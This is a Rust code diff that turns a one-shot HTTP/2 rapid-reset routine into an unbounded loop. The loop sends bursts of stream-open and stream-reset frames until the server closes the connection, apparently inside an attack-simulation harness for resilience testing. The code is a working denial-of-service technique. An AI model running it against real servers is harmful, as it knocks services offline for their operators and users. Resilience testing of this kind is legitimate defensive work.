@@ -185,16 +185,21 @@ impl AttackContext {
         Ok(())
     }
 
+    /// Continues until the server closes the connection, whatever its limit is.
     async fn send_rapid_resets(&self) -> io::Result<()> {
+        const BURST: u64 = 2_000;
         let mut raw = RawConnection::open_http2(self.from, self.to, true).await?;
-        let mut bytes = Vec::new();
-        for _ in 0..2_000 {
-            let stream = raw.next_stream_id();
-            bytes.extend(encode_headers(stream, UNARY_PATH, &[], false));
-            bytes.extend(encode_reset(stream));
+        while self.is_running() {
+            let mut bytes = Vec::new();
+            for _ in 0..BURST {
+                let stream = raw.next_stream_id();
+                bytes.extend(encode_headers(stream, UNARY_PATH, &[], false));
+                bytes.extend(encode_reset(stream));
+            }
+            self.count_attempts(BURST);
+            raw.send(&bytes).await?;
         }
-        self.count_attempts(2_000);
-        raw.send(&bytes).await
+        Ok(())
     }
 
     /// Listens to a config that changes continuously, and sends many queries, but never reads the responses.
